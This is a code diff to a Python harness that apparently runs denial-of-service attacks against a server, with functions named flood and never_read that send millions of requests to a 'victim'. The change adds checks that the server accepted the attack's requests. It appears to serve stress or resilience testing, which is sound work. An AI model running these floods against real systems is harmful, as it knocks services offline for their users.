@@ -57,7 +57,8 @@ class _Stream:
         self.socket = socket.create_connection(address, _TIMEOUT_S)
         self.socket.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
         self._reader = self.socket.makefile("rb")
-        self._is_closed = threading.Event()
+        self._discarded = b""
+        """The first chunk of data that `discard` has read."""
 
     def close(self) -> None:
         """Close the connection."""
@@ -75,25 +76,28 @@ class _Stream:
         head = self._read(3)
         return head[0], self._read(head[1] << 8 | head[2])
 
-    def discard(self) -> None:
+    def discard(self) -> threading.Thread:
         """Start a thread that discards all replies until the server closes the connection."""
         self.socket.settimeout(None)
 
         def read() -> None:
             with suppress(OSError):
-                while self.socket.recv(1 << 20):
-                    pass
-            self._is_closed.set()
+                while data := self.socket.recv(1 << 20):
+                    self._discarded = self._discarded or data
 
-        threading.Thread(target=read, daemon=True).start()
+        thread = threading.Thread(target=read, daemon=True)
+        thread.start()
+        return thread
 
     def flood(self, frames: Iterable[bytes]) -> None:
         """Send frames, then disconnect once the server has processed all of them."""
-        self.discard()
+        reader = self.discard()
         self.send(frames)
         # Closing the socket would reset the connection, and discard the requests still in transit.
         self.socket.shutdown(socket.SHUT_WR)
-        self._is_closed.wait()
+        reader.join()
+        if not self._discarded or self._discarded[0] in (c.REPLY_ERROR, v3.REPLY_ERROR):
+            sys.exit(f"the server did not accept the attack's requests: {self._discarded[:80]!r}")
 
     def send(self, frames: Iterable[bytes]) -> None:
         """Send frames as fast as the server accepts them."""
@@ -200,6 +204,7 @@ def never_read(victim: Victim) -> None:
     attacker.socket.settimeout(_IDLE_S)
     with suppress(TimeoutError):
         attacker.send(acquire(number, b"k", wait_ms=0) for number in range(1, 5_000_001))
+        sys.exit("the server kept reading from a client that doesn't read its replies")
 
 
 def pings(victim: Victim) -> None:
